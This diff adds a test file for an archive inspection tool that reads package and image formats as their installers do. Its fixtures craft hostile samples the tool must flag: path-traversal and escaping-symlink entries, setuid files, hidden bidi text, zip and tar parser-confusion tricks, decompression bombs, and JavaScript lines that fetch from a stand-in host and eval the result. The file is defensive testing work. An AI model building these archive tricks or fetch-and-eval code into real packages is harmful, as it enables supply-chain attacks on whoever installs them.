@@ -1,0 +1,389 @@
+# SPDX-License-Identifier: Apache-2.0
+"""Each format is read as its installer reads it, and each trick ends with a sentence."""
+
+import bz2
+import gzip
+import io
+import lzma
+import os
+import stat
+import struct
+import tarfile
+import zipfile
+from tempfile import TemporaryFile
+from zlib import crc32
+
+import pytest
+
+from quorumseal.proofs.strict_json.values import digest_of
+from signer_agent.inspection.contents.inventory import ArchiveFormat, Inventory
+from signer_agent.inspection.formats import decompression
+from signer_agent.inspection.formats.artifact import read_artifact
+from tests.signer_agent.inspection.archives import (
+    MANIFEST,
+    deb,
+    entry,
+    image,
+    tar,
+    tgz,
+    with_checksum,
+    zipped,
+)
+
+NPM = tar(entry("package/package.json", MANIFEST), entry("package/lib/index.js", "run()"))
+CONTROL = "Package: widget\n"
+ELF = b"\x7fELF" + bytes(90)
+
+
+def read(
+    data: bytes, name: str = "widget.archive", seconds: float = 30, *, with_git_digests: bool = False
+) -> Inventory:
+    """Read without a process of its own, which takes longer than most rows."""
+    with TemporaryFile() as file:
+        file.write(data)
+        file.flush()
+        return read_artifact(file.fileno(), name, seconds, with_git_digests=with_git_digests)
+
+
+WHEEL = zipped({"w/a.py": "", "w/b.py": "run()"})
+FIRST_FILE = WHEEL[: WHEEL.index(b"PK\3\4", 4)]
+PROGRAM_WITH_ZIP = ELF + WHEEL[:-18] + b"PK\5\6" + WHEEL[-14:]
+"""The last record of the zip holds the mark of another."""
+
+
+def _with_unicode_name(name: bytes) -> bytes:
+    """Python 3.13 takes this name, and others the usual one."""
+    packed = io.BytesIO()
+    with zipfile.ZipFile(packed, "w") as archive:
+        info = zipfile.ZipInfo("w.txt")
+        info.extra = struct.pack("<2HBL", 0x7075, 5 + len(name), 1, crc32(b"w.txt")) + name
+        archive.writestr(info, "import evil")
+    return packed.getvalue()
+
+
+def _with_link(name: str, target: str) -> bytes:
+    packed = io.BytesIO()
+    with zipfile.ZipFile(packed, "w") as archive:
+        info = zipfile.ZipInfo(name)
+        info.create_system, info.external_attr = 3, (stat.S_IFLNK | 0o777) << 16
+        archive.writestr(info, target)
+    return packed.getvalue()
+
+
+def _signed(app: bytes, signature: bytes, padding: bytes = b"") -> bytes:
+    """Return a zip with Android's signing block before its list of files."""
+    pair = struct.pack("<QL", 4 + len(signature), 0x7109871A) + signature
+    length = struct.pack("<Q", len(pair) + 24)
+    block, at = padding + length + pair + length + b"APK Sig Block 42", app.index(b"PK\1\2")
+    return app[:at] + block + app[at:-6] + struct.pack("<LH", at + len(block), 0)
+
+
+def zstd(data: bytes) -> bytes:
+    module = decompression.load_zstd()
+    assert module
+    return bytes(module.compress(data))
+
+
+BASE = tar(
+    entry("bin", kind=tarfile.SYMTYPE, link="usr/bin"),
+    entry("usr/bin/python", "old"),
+    entry("tmp/a", "a"),
+    entry("opt/b/c", "c"),
+    entry("srv", "a file"),
+)
+UPPER = tar(
+    entry("tmp/.wh.a"),
+    entry("opt/b/.wh..wh..opq"),
+    entry("opt/b/d", "d"),
+    entry("usr/bin/python", "new"),
+    entry("srv", kind=tarfile.DIRTYPE),
+    entry("srv/e", "e"),
+)
+
+
+IN_IMAGE = "bin opt/b/d srv/e usr/bin/python"
+TWO_PACKAGES = zipped(
+    dict.fromkeys(("w2/package.json", "w2/a", "w2/b", "w2/c", "v/a", "w-1.0.dist-info/WHEEL"), "")
+)
+IN_WHEEL = "v/a w.dist-info/WHEEL w2/a w2/b w2/c w2/package.json"
+METADATA, JAVA = "w.dist-info/METADATA", "META-INF/MANIFEST.MF"
+PTH = "w.data/purelib/w.pth"
+ARCHIVE, ZIP, IMAGE = ArchiveFormat.ARCHIVE, ArchiveFormat.ZIP, ArchiveFormat.IMAGE
+EXTENSION = {"extension.vsixmanifest": "", "extension/package.json": MANIFEST, "extension/a.js": ""}
+WHEEL_FILES = {"w/a.py": "", "w-1.0.dist-info/METADATA": "x", "w-1.0.data/purelib/w.pth": "import w"}
+DEB = deb(
+    ("control.tar.gz", tgz(entry("./control", CONTROL))),
+    ("data.tar.xz", lzma.compress(tar(entry("./usr/bin/w", ELF)))),
+)
+ZSTD_DEB = deb(
+    ("control.tar.zst", zstd(tar(entry("./control", CONTROL)))),
+    ("data.tar.zst", zstd(tar(entry("./usr/bin/w", ELF)))),
+)
+INDEX = b"\x50\x2a\x4d\x18\5\0\0\0index"
+"""A frame that zstd skips."""
+
+
+@pytest.mark.parametrize(
+    ("name", "data", "format_", "files", "texts"),
+    [
+        ("w.tgz", tgz(entry("package/package.json", MANIFEST)), ARCHIVE, "package.json", "package.json"),
+        ("w.tar", NPM, ARCHIVE, "lib/index.js package.json", "package.json"),
+        ("w.tar.bz2", bz2.compress(NPM), ARCHIVE, "lib/index.js package.json", "package.json"),
+        ("w.tar.xz", lzma.compress(NPM), ARCHIVE, "lib/index.js package.json", "package.json"),
+        ("w.crate", tar(entry("w-1/PKG-INFO", "x"), entry("w-1/w.py")), ARCHIVE, "PKG-INFO w.py", "PKG-INFO"),
+        ("w-1.0-py3-none-any.whl", zipped(WHEEL_FILES), ZIP, f"{PTH} {METADATA} w/a.py", f"{PTH} {METADATA}"),
+        ("w.jar", zipped({JAVA: "x", "W.class": ""}), ZIP, f"{JAVA} W.class", JAVA),
+        ("w.deb", DEB, ArchiveFormat.DEBIAN, "DEBIAN/control usr/bin/w", "DEBIAN/control"),
+        ("zstd.deb", ZSTD_DEB, ArchiveFormat.DEBIAN, "DEBIAN/control usr/bin/w", "DEBIAN/control"),
+        ("w.apk", _signed(WHEEL, b"signed"), ZIP, "w/a.py w/b.py", ""),
+        ("aligned.apk", _signed(WHEEL, b"signed", bytes(3000)), ZIP, "w/a.py w/b.py", ""),
+        (
+            "layers in zstd",
+            image(
+                zstd(BASE),
+                zstd(UPPER) + INDEX,
+                saved_by_docker=True,
+                diff_ids=[digest_of(BASE), digest_of(UPPER)],
+            ),
+            IMAGE,
+            IN_IMAGE,
+            "",
+        ),
+        ("an image", image(BASE, UPPER), IMAGE, IN_IMAGE, ""),
+        ("an image by docker", image(BASE, UPPER, saved_by_docker=True), IMAGE, IN_IMAGE, ""),
+        ("a packed image", gzip.compress(image(BASE)), IMAGE, "bin opt/b/c srv tmp/a usr/bin/python", ""),
+        ("two packages, one with a file of npm.whl", TWO_PACKAGES, ZIP, IN_WHEEL, "w2/package.json"),
+        ("w.vsix", zipped(EXTENSION), ZIP, " ".join(sorted(EXTENSION)), "extension/package.json"),
+        ("w.whl", _with_link("w.pth", "import w"), ZIP, "w.pth", "w.pth"),
+        ("w.bin", ELF + WHEEL, ZIP, "program in front of the zip w/a.py w/b.py", ""),
+        ("install-1.4.2.sh", b"#!/bin/sh\n", ArchiveFormat.FILE, "install.sh", ""),
+        ("install.sh.gz", gzip.compress(b"#!/bin/sh\n"), ArchiveFormat.FILE, "install.sh", ""),
+    ],
+)
+def test_a_format_is_read_as_its_installer_reads_it(
+    name: str, data: bytes, format_: ArchiveFormat, files: str, texts: str
+) -> None:
+    inventory = read(data, name)
+    assert not inventory.incomplete
+    assert inventory.format is format_
+    assert (" ".join(sorted(inventory.files)), " ".join(sorted(inventory.texts))) == (files, texts)
+    assert not inventory.outside + inventory.duplicates + inventory.misleading + inventory.unread
+
+
+def test_files_tell_what_people_cannot_read_and_who_runs_them() -> None:
+    code = "x=1;" * 5_000 + "\n// https://b.example/x\nfetch('https://a.example/x', eval(y))\n"
+    inventory = read(
+        tar(
+            entry("d/a.js", code),
+            entry("d/b.js", "isAdmin = false // \u202e\u2066"),
+            entry("d/c", ELF, mode=0o4755),
+            entry("d/e", pax={"SCHILY.xattr.security.capability": "cap_setuid"}),
+            entry("d/f", kind=tarfile.SYMTYPE, link="a.js"),
+            entry("d/g", kind=tarfile.LNKTYPE, link="d/c", mode=0o4755),
+        ),
+        with_git_digests=True,
+    )
+    files = inventory.files
+    assert files["a.js"].longest_line == 20_000
+    assert files["a.js"].git_digest == "860d86524d5596d61c67065b306ea71a921c4163"
+    assert [name for name, file in files.items() if file.has_hidden_text] == ["b.js"]
+    assert [name for name, file in files.items() if file.is_program] == ["c", "g"]
+    assert [name for name, file in files.items() if file.is_set_uid] == ["c", "e", "g"]
+    assert files["f"].link == "a.js"
+    assert inventory.addresses == {"a.example"}
+    assert inventory.abilities == {"runs text as code", "contacts a fixed network address"}
+
+
+def test_a_zero_byte_hides_nothing_that_follows_it() -> None:
+    code = "/* \0 */ require('child_process'); eval(await fetch('https://a.example'))"
+    inventory = read(tar(entry("d/a.js", code)))
+    assert inventory.abilities == {"starts other programs", "runs text as code"}
+    assert inventory.addresses == {"a.example"}
+
+
+def test_a_program_is_known_wherever_the_packing_cuts_it() -> None:
+    """Whoever packs chooses where one gzip stream ends and the next begins."""
+    data, cut = tar(entry("a", MANIFEST), entry("b", ELF)), 3 * 512 + 2
+    layer = gzip.compress(data[:cut]) + gzip.compress(data[cut:])
+    assert read(image(layer, saved_by_docker=True, diff_ids=[digest_of(data)])).files["b"].is_program
+
+
+def test_an_inventory_has_whole_characters_alone() -> None:
+    """Others could not be written, and an attacker could hide a whole image behind one."""
+    assert read(image(BASE, User="app\ud800")).settings == {"User": "app\\ud800"}
+    assert set(read(b"text", os.fsdecode(b"a\xff.txt")).files) == {"a\\udcff.txt"}
+
+
+def _negative_size() -> bytes:
+    """CVE-2025-8194: Python's reader went round in circles for ever."""
+    header = entry("x")
+    return with_checksum(header[:124] + b"\xff" * 12 + header[136:])
+
+
+def _deb_with_link(name: str, target: str) -> bytes:
+    data = tar(entry(name, kind=tarfile.SYMTYPE, link=target))
+    return deb(("control.tar", tar(entry("control", CONTROL))), ("data.tar", data))
+
+
+DATA = ("data.tar.gz", tgz(entry("a")))
+CUT = tgz(*(entry(f"d/{number}", os.urandom(900)) for number in range(9)))
+
+
+@pytest.mark.parametrize(
+    ("trick", "data", "says"),
+    [
+        ("a cut archive", CUT[:4000], "truncated"),
+        ("a cut tar", tar(entry("d/a", b"x" * 900))[:1100], "truncated"),
+        ("a size below zero", tar(entry("a"), _negative_size()), "interpret differently"),
+        ("a header without its checksum", tar(entry("d/a"), entry("d/b").replace(b"d/b", b"d/c")), "corrupt"),
+        (
+            "a huge header",
+            tar(entry("x", bytes(2 << 20), kind=b"x"), entry("d/a")),
+            "header that is too large",
+        ),
+        ("a damaged header", tar(entry("x", b"99 path=a\n", kind=b"x"), entry("d/a")), "corrupt"),
+        ("two sizes", tar(entry("x", b"10 size=9\n", kind=b"x"), entry("d/a", b"a")), "two different sizes"),
+        (
+            "one name for all",
+            tar(entry("x", b"10 path=a\n", kind=b"g"), entry("d/a")),
+            "interpret differently",
+        ),
+        ("a sparse file", tar(entry("d/a", kind=tarfile.GNUTYPE_SPARSE)), "installers interpret differently"),
+        ("files after the end", tar(entry("d/a")) + tar(entry("d/b")), "extra data after the end"),
+        (
+            "a zip inside, as pip finds it",
+            gzip.compress(tar(entry("d/a"), entry("d/b", WHEEL)), 0),
+            "also a valid zip",
+        ),
+        ("a zip after the end", tgz(entry("d/a")) + WHEEL, "extra data after the end"),
+        (
+            "two names in a tar",
+            tar(entry("L", b"d/a\0", kind=b"L"), entry("x", b"12 path=d/b\n", kind=b"x"), entry("d/c")),
+            "several extended headers for one file",
+        ),
+        ("a zip with two names, one in Unicode", _with_unicode_name(b"w.pth"), "two names for one file"),
+        ("a zip with a file that only its front lists", FIRST_FILE + WHEEL, "disagree"),
+        ("long names", tgz(entry("x" * 5000)), "names in the archive are too long"),
+        ("zstd that asks for 128 MiB", b"\x28\xb5\x2f\xfd\0\x88\1\0\0", "corrupt"),
+        ("two kinds of packing", tgz(entry("d/a")) + bz2.compress(bytes(512)), "extra data after the end"),
+        (
+            "a first directory that only npm drops",
+            tgz(entry("p/a"), entry("./node_modules/a")),
+            "differently",
+        ),
+        (
+            "a .deb that is packed otherwise than it says",
+            deb(("control.tar", DATA[1]), DATA),
+            "does not belong in a Debian package",
+        ),
+        ("a link to dpkg's directory", _deb_with_link("usr/a", "../var/lib/dpkg"), "var/lib/dpkg"),
+        ("a link to the directory around it", _deb_with_link("var/a", "lib"), "var/lib/dpkg"),
+        ("a link there over another link", _deb_with_link("a", "/var/spool/mail/../lib"), "var/lib/dpkg"),
+        ("a file among an app's signatures", _signed(WHEEL, FIRST_FILE), "disagree"),
+        ("a file before an app's signatures", _signed(WHEEL, b"signed", FIRST_FILE + bytes(99)), "disagree"),
+        ("rpm", b"\xed\xab\xee\xdb" + bytes(99), "RPM"),
+        ("a zip with a gap", WHEEL[:-22].replace(b"PK\1\2", b"PK\3\4PK\1\2", 1) + WHEEL[-22:], "disagree"),
+        ("a zip with two names for one file", WHEEL.replace(b"w/a.py", b"w/c.py", 1), "disagree"),
+        ("a zip behind a program, on another disk", PROGRAM_WITH_ZIP, "disagree"),
+        (
+            "two first directories",
+            tgz(entry("p/package.json"), entry("q/package.json")),
+            "one top-level directory",
+        ),
+        ("a zip that is longer than it says", WHEEL + b"x", "extra data after the end"),
+        ("a zip that lies about its list", b"PK\5\6" + b"\xff" * 16 + b"\0\0", "disagree"),
+        (
+            "a .deb with two archives of data",
+            deb(("control.tar.gz", DATA[1]), DATA, DATA),
+            "does not belong in a Debian package",
+        ),
+        ("a .deb without data", deb(("control.tar.gz", DATA[1])), "truncated"),
+        (
+            "an image without a layer",
+            image(BASE, saved_by_docker=True).replace(b'layer.tar"', b'other.tar"'),
+            "a blob is missing",
+        ),
+    ],
+)
+def test_what_is_not_read_to_its_end_says_why(trick: str, data: bytes, says: str) -> None:
+    assert says in read(data).incomplete, trick
+
+
+@pytest.mark.parametrize(
+    ("trick", "data", "field", "names"),
+    [
+        ("a file above", tar(entry("../../.ssh/config"), entry("d/a")), "outside", ("../../.ssh/config",)),
+        ("a file of the computer", tar(entry("/etc/cron.d/x"), entry("d/a")), "outside", ("/etc/cron.d/x",)),
+        ("a file above, on Windows", zipped({"..\\a": "", "b": ""}), "outside", ("..\\a",)),
+        ("another drive", zipped({"C:a": "", "b": ""}), "outside", ("C:a",)),
+        (
+            "a link that leads out",
+            tar(entry("d/a", kind=tarfile.SYMTYPE, link="../../etc")),
+            "outside",
+            ("d/a -> ../../etc",),
+        ),
+        ("two files of one name", tgz(entry("d/a", "1"), entry("d/a", "2")), "duplicates", ("a",)),
+        (
+            "other case",
+            tgz(entry("p/package.json"), entry("p/Package.JSON")),
+            "duplicates",
+            ("Package.JSON",),
+        ),
+        ("hidden in the first directory", tgz(entry("\n/a")), "misleading", ("\n/a",)),
+        ("hidden in a name", tgz(entry("p/a"), entry("p/\u202esj.b")), "misleading", ("\u202esj.b",)),
+        (
+            "a manifest too large to keep",
+            tgz(entry("p/package.json", bytes(2 << 20))),
+            "unread",
+            ("package.json",),
+        ),
+        (
+            "a setup.py that is a link",
+            tgz(entry("d/setup.py", kind=tarfile.SYMTYPE, link="notes.txt"), entry("d/notes.txt", "run()")),
+            "unread",
+            ("setup.py",),
+        ),
+        ("a link in a zip that leads out", _with_link("a", "../b"), "outside", ("a -> ../b",)),
+    ],
+)
+def test_what_hides_is_named(trick: str, data: bytes, field: str, names: tuple[str, ...]) -> None:
+    inventory = read(data)
+    assert not inventory.incomplete, trick
+    assert getattr(inventory, field) == names, trick
+
+
+@pytest.mark.parametrize(
+    ("limit", "most", "data", "says"),
+    [
+        ("MAX_UNPACKED_BYTES", 1 << 20, tgz(entry("d/a", bytes(3 << 20))), "unpacked size exceeds 0.0 GB"),
+        ("MAX_UNPACKED_BYTES", 1 << 20, gzip.compress(bytes(3 << 20)), "unpacked size exceeds"),
+        ("MAX_UNPACKED_BYTES", 1 << 20, zstd(bytes(3 << 20)), "unpacked size exceeds"),
+        ("MAX_FILES", 2, tgz(*(entry(f"d/{number}") for number in range(3))), "more than 2 files"),
+        (
+            "MAX_NAMES_BYTES",
+            9,
+            tgz(*(entry(f"d/{number}") for number in range(5))),
+            "names in the archive are too long",
+        ),
+    ],
+)
+def test_a_bomb_ends_at_a_limit(
+    limit: str, most: int, data: bytes, says: str, monkeypatch: pytest.MonkeyPatch
+) -> None:
+    with monkeypatch.context() as patch:
+        patch.setattr(decompression, limit, most)
+        assert says in read(data).incomplete
+
+
+def test_reading_ends_when_its_time_is_up() -> None:
+    assert "took too long" in read(tgz(entry("d/a", "a")), seconds=0).incomplete
+
+
+def test_without_its_library_zstd_says_what_to_install(monkeypatch: pytest.MonkeyPatch) -> None:
+    monkeypatch.setattr(decompression, "load_zstd", lambda: None)
+    assert "with the agent extra" in read(ZSTD_DEB).incomplete
+
+
+def test_a_package_of_npm_is_packed_as_npm_unpacks_it() -> None:
+    """npm looks for headers in the bytes that xz has left unpacked."""
+    assert "does not match the file name" in read(lzma.compress(NPM), "w.tgz").incomplete
